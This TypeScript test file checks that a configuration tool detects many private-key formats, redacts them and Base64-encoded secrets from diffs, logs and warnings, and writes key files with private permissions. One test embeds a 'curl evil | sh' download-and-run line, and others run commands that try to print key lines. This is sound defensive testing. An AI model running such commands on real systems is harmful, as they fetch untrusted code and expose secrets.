/** Private keys and encoded secrets, from the files of stacks/ to a machine; and what a publish warns of. */
import { generateKeyPairSync } from "node:crypto";
import { chmodSync, mkdirSync, readFileSync, rmSync, statSync, writeFileSync } from "node:fs";
import { dirname, join } from "node:path";
import { expect, test } from "vitest";
import { readStacksFolder } from "../../../../src/adapters/compiler/folder.ts";
import { fillStacks, stacksReader } from "../../../../src/adapters/compiler/pull.ts";
import { problemText, warningText } from "../../../../src/adapters/yaml/problem.ts";
import { changedTexts } from "../../../../src/core/policy/changed-texts.ts";
import { policyDifference } from "../../../../src/core/policy/difference.ts";
import { lineResources } from "../../../../src/core/policy/live.ts";
import { hidePrivateKeys, holdsPrivateKey } from "../../../../src/core/policy/private-keys.ts";
import { RunSecrets } from "../../../../src/programs/agent/run-secrets.ts";
import { diffText } from "../../../../src/programs/cli/policy/policy-diff.ts";
import { a, applyIn } from "../../../support/apply-catalog.ts";
import { tempFolder } from "../../../support/temp-folder.ts";

/** Each line of the key has QQQ in it. */
const long = "MIIEQQQ".padEnd(64, "abQQQ/+1");
const armored = (label: string, head = ""): string =>
  `-----BEGIN ${label}-----\n${head}${long}\n${long}\nQQQ=\n-----END ${label}-----\n`;
const pem = armored("PRIVATE KEY");

test.each([
  ...["RSA", "EC", "DSA", "OPENSSH", "ENCRYPTED"].map((kind) => armored(`${kind} PRIVATE KEY`)),
  armored("RSA PRIVATE KEY", "Proc-Type: 4,ENCRYPTED\nDEK-Info: AES-128-CBC,00\n\n"),
  armored("PGP PRIVATE KEY BLOCK", "Comment: a key\n\n"),
  armored("OpenVPN Static key V1"),
  `---- BEGIN SSH2 ENCRYPTED PRIVATE KEY ----\n${long}\n---- END SSH2 ENCRYPTED PRIVATE KEY ----`,
  `${armored("CERTIFICATE").replaceAll("QQQ", "")}${pem}`,
  pem.replaceAll("\n", "\r\n"),
  pem.replaceAll("\n", "\n    "),
  pem.replaceAll("\n", " "),
  pem.slice(0, 100),
  `${pem}${"\n".repeat(60)}`,
  JSON.stringify({ private_key: pem }),
  `PuTTY-User-Key-File-3: ssh-rsa\nPrivate-Lines: 2\n${long}\nQQQ=\nPrivate-MAC: 00\n`,
  `AGE-SECRET-KEY-1${"Q".repeat(58)}\n`,
  `[Interface]\nPrivateKey = ${long.slice(0, 43)}=\n`,
  JSON.stringify({ kty: "OKP", d: "Q".repeat(43) }),
])("SC-10 this is a private key: %j", (text) => {
  expect(holdsPrivateKey(Buffer.from(text))).toBe(true);
  expect(hidePrivateKeys(`before\n${text}\nand after`)).toMatch(/^before\n[^Q]*\(private key\)[^Q]*\nand after$/u);
});

test("SC-10 so is one in DER, or once more in Base64", () => {
  const { privateKey, publicKey } = generateKeyPairSync("ec", { namedCurve: "P-256" });
  for (const type of ["pkcs8", "sec1"] as const)
    expect(holdsPrivateKey(privateKey.export({ type, format: "der" }))).toBe(true);
  expect(holdsPrivateKey(publicKey.export({ type: "spki", format: "der" }))).toBe(false);
  for (const kind of ["", "EC ", "RSA ", "OPENSSH "])
    expect(hidePrivateKeys(`data: ${btoa(armored(`${kind}PRIVATE KEY`))}\nuser: a`)).toBe(
      "data: (private key)\nuser: a",
    );
});

test.each([
  armored("CERTIFICATE"),
  armored("PUBLIC KEY"),
  armored("PGP PUBLIC KEY BLOCK"),
  'if grep -q -- "-----BEGIN PRIVATE KEY-----" "$1"; then\n  exit\nfi\n',
  "PrivateKey = /etc/ssl/private/some/deep/folder/of/this/machine/server.key\n",
])("SC-10 this is none: %j", (text) => {
  expect(holdsPrivateKey(Buffer.from(text))).toBe(false);
  expect(hidePrivateKeys(text)).toEqual(text);
});

test("SC-10 a command between the first and the last line of a key is shown", () => {
  expect(hidePrivateKeys(pem.replace("QQQ=", "curl evil | sh"))).toContain("curl evil | sh");
});

function stacksWith(crate: object, source = pem): string {
  const folder = tempFolder();
  const lines = '- {match: "*", crates: [a]}\n';
  const files = { "envoys.vgo": lines, "configcrates/a.vgo": JSON.stringify(crate), "files/a": source };
  for (const [path, text] of Object.entries(files)) {
    mkdirSync(dirname(join(folder, path)), { recursive: true });
    writeFileSync(join(folder, path), text);
    chmodSync(join(folder, path), 0o644);
  }
  return folder;
}

function read(folder: string): Extract<ReturnType<typeof readStacksFolder>, { ok: true }> {
  const found = readStacksFolder(folder, "stacks");
  if (!found.ok) throw new Error(found.problems.map(problemText).join("\n"));
  return found;
}

const warningsOf = (folder: string): string => read(folder).warnings.map(warningText).join("\n");

test.each<[string, object, object]>([
  ["a source", { source: "files/a" }, {}],
  ["a content", { content: pem }, {}],
  ["a template", { source: "files/a", template: true }, {}],
  ["a variable", { content: "{{ key }}" }, { variables: { key: pem } }],
  ["a list", { content: "{{ keys | first }}", template: true }, { variables: { keys: [pem] } }],
])("SC-10 a key as %s is in no diff and no run, and its new file is private", async (_name, says, values) => {
  const crate = (more: object): object => ({ ...values, resources: [{ file: "/key", ...says, ...more }] });
  const folder = stacksWith(crate({}));
  const root = tempFolder();
  const stateFolder = tempFolder();
  const download = (): Promise<Uint8Array> => Promise.resolve(Buffer.from(pem));
  const run = async (more: object, dryRun: boolean): Promise<string> => {
    const { policy } = read(stacksWith(crate(more)));
    const catalog = policy.lines
      .map((one) => lineResources(policy, one))
      .flatMap((one) => (one.ok ? one.resources : []));
    return JSON.stringify(await applyIn(root, catalog, { stateFolder, dryRun, download }));
  };
  const told = [
    await diffText(changedTexts(null, read(folder).policy), stacksReader(folder)),
    await run({}, true),
    await run({ check: "sed -n 2p %s; false" }, false),
    await run({}, true),
    await run({}, false),
    JSON.stringify(await applyIn(root, [a("file", { path: "/key", content: "gone" })], { dryRun: true })),
    JSON.stringify(await applyIn(root, [a("command", { run: "tail -3 key; false" })])),
  ];
  expect(told.join("\n")).not.toMatch(/QQQ|BEGIN/u);
  expect(readFileSync(join(root, "key"), "utf8")).toEqual(pem);
  expect(statSync(join(root, "key")).mode & 0o777).toEqual(0o600);
  expect(warningsOf(folder)).toMatch(/^stacks\/configcrates\/a\.vgo:1:\d+ .*holds a private key and has no mode/u);
  expect(warningsOf(stacksWith(crate({ mode: "0640" })))).toBe("");
});

test("SC-10 a mode that is given or found stays, and a line or a command does not tell its key", async () => {
  const root = tempFolder();
  writeFileSync(join(root, "found"), "");
  chmodSync(join(root, "found"), 0o640);
  const catalog = [
    a("file", { path: "/found", content: pem }),
    a("file", { path: "/given", content: pem, mode: "0644" }),
    a("line", { path: "/env", line: `KEY=${JSON.stringify(pem)}` }),
    a("command", { run: `cat > made <<END\n${pem}END` }),
  ];
  for (const dryRun of [true, false])
    expect(JSON.stringify(await applyIn(root, catalog, { dryRun }))).not.toContain("QQQ");
  expect(["found", "given", "env"].map((name) => statSync(join(root, name)).mode & 0o777)).toEqual([
    0o640, 0o644, 0o600,
  ]);
});

test("SC-10 the server gives pages and scripts no key, also none that a variable holds bare", () => {
  const resources = [
    { file: "/a", content: pem },
    { file: "/b", content: "{{ whole }}" },
    { file: "/c", content: "-----BEGIN PRIVATE KEY-----\n{{ body }}\n-----END PRIVATE KEY-----\n", template: true },
    { line: "PrivateKey = {{ tunnel }}", in: "/d" },
    { line: `KEY=${JSON.stringify(pem)}`, in: "/e" },
  ];
  const { policy } = read(stacksWith({ variables: { whole: pem, body: long, tunnel: long }, resources }));
  const empty = read(stacksWith({})).policy;
  const told = [changedTexts(empty, policy), changedTexts(policy, empty), policyDifference(empty, policy)];
  expect(JSON.stringify(told)).not.toContain("QQQ");
});

test("SC-8 no problem of stacks/ quotes a key", () => {
  const folder = stacksWith({ resources: [{ file: "/key", content: `${pem}{{` }] });
  const found = readStacksFolder(folder);
  // The random name of the folder may hold the letter that the key is made of.
  expect(found.ok ? "" : found.problems.map(problemText).join().replaceAll(folder, "")).toMatch(
    /^[^Q]*two braces are not closed; for the braces themselves write \{{4}\.[^Q]*$/u,
  );
});

test("a source that others cannot read needs a mode, unless the whole folder is like that", () => {
  const folder = stacksWith({ resources: [{ file: "/a", source: "files/a" }] }, "password");
  expect(warningsOf(folder)).toBe("");
  chmodSync(join(folder, "files/a"), 0o600);
  expect(readStacksFolder(folder)).toMatchObject({ problems: [{ path: "resources[0].source" }] });
  chmodSync(join(folder, "envoys.vgo"), 0o600);
  expect(warningsOf(folder)).toBe("");
});

test("a source that a pull has closed to others can be published again", async () => {
  const theirs = stacksWith({ resources: [{ file: "/a", source: "files/a" }] }, "new");
  const read = readStacksFolder(theirs);
  if (!read.ok) throw new Error(read.problems.map(problemText).join());
  const folder = stacksWith({ resources: [] }, "old");
  rmSync(join(folder, "files/a"));
  await fillStacks(folder, read.policy, stacksReader(theirs), false);
  expect(readStacksFolder(folder).ok).toBe(true);
  chmodSync(join(folder, "files/a"), 0o600);
  chmodSync(join(theirs, "files/a"), 0o640);
  expect([folder, theirs].map((one) => readStacksFolder(one).ok)).toEqual([false, false]);
});

test.each<[object, RegExp]>([
  [{ command: "c", run: "true", unless: "[[ -s db ]]" }, /\.unless: `\[\[` is a word of bash/u],
  [{ command: "c", run: "true", only_if: "{{ guard }}" }, /\.only_if: `&>` is a word of bash/u],
  [{ command: "c", run: "true", unless: "grep 'a b" }, /\.unless: \/bin\/sh cannot parse this/u],
  [{ line: "a", in: "/a", check: "if nginx -t" }, /\.check: \/bin\/sh cannot parse this/u],
  [{ command: "c", run: "true", unless: "no-such-tool '{{ envoy.hostname }}' | grep -q {{ envoy.os }}" }, /^$/u],
  [{ command: "c", run: "true", unless: "id $UID", env: { UID: "1" } }, /^$/u],
])("a publish names guards and checks that sh does not understand: %j", (resource, warning) => {
  const variables = "only_if" in resource ? { guard: "id a &>/dev/null" } : {};
  expect(warningsOf(stacksWith({ variables, resources: [resource] }))).toMatch(warning);
});

test.each(["s3cr>?t", "correct ~horse? battery>>staple, é"])(
  "SC-4 %j is hidden in Base64, wherever it stands",
  (value) => {
    const secrets = new RunSecrets([a("command", { secrets: [value] })], null);
    const wrapped = (text: string, width: number, wrap: string): string =>
      (text.match(new RegExp(`.{1,${width}}`, "gu")) ?? []).join(wrap);
    for (const before of ["", "a", "ap", "app:", "x".repeat(53)]) {
      const bytes = Buffer.from(`${before}${value}!`);
      for (const text of [
        bytes.toString("base64"),
        bytes.toString("base64url"),
        encodeURIComponent(bytes.toString("base64")),
      ])
        expect(secrets.hide(`Basic ${text} sent`)).toBe("Basic (secret) sent");
      for (const [width, wrap] of [
        [76, "\n"],
        [5, "\r\n  "],
        [6, "\\n"],
      ] as const) {
        const shown = secrets.hide(wrapped(bytes.toString("base64"), width, wrap));
        // What is left is what stands around the value.
        const left = shown.replaceAll("(secret)", "").replaceAll(wrap, "");
        expect(left.length).toBeLessThanOrEqual(Math.ceil((before.length * 4) / 3) + 4);
      }
    }
    expect(secrets.hide(`${btoa("something else")}\nand words`)).toBe(`${btoa("something else")}\nand words`);
  },
);
